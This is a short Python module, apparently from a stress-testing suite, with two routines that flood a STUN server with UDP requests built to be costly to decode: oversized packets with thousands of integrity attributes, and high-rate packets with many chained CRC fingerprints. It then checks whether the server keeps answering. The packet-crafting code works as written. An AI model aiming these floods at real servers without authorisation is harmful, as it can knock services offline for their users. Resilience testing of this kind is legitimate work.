"""STUN requests that are costly to decode."""

import socket
import struct
import time
import zlib

from . import attack, require, understood
from .browser import answers_stun, stun_request


@attack()
def stun_huge(target):
    "One request of 65 kB, with 2,700 MESSAGE-INTEGRITY attributes, to the origin and to two viewers."
    understood(answers_stun(target.origin), "the origin does not answer STUN")
    with socket.socket(type=socket.SOCK_DGRAM) as udp:
        for address in [target.origin, *target.viewers[:2]]:
            udp.sendto(stun_request((b"\0\x08\0\x14" + bytes(20)) * 2700), address)
    while target.time_left() > 1:
        require(answers_stun(target.origin), "the origin fell silent")
        time.sleep(0.2)
    return "the origin went on answering"


def with_fingerprints(padding, count):
    request = stun_request(padding)
    for _ in range(count):
        request = request[:2] + struct.pack(">H", len(request) - 20 + 8) + request[4:]
        request += b"\x80\x28\0\4" + struct.pack(">I", zlib.crc32(request) ^ 0x5354554E)
    return request


@attack()
def stun_costly(target):
    "2,000 requests a second, each with 150 empty attributes and 75 correct FINGERPRINTs."
    understood(answers_stun(target.origin, with_fingerprints(b"", 1)), "one such FINGERPRINT gets no answer")
    with socket.socket(type=socket.SOCK_DGRAM) as udp:
        request, began, count = with_fingerprints(b"\x80\x77\0\0" * 150, 75), time.time(), int(2000 * target.time_left())
        for number in range(count):
            time.sleep(max(0, began + number / 2000 - time.time()))
            udp.sendto(request, target.origin)
    return f"{count} requests"
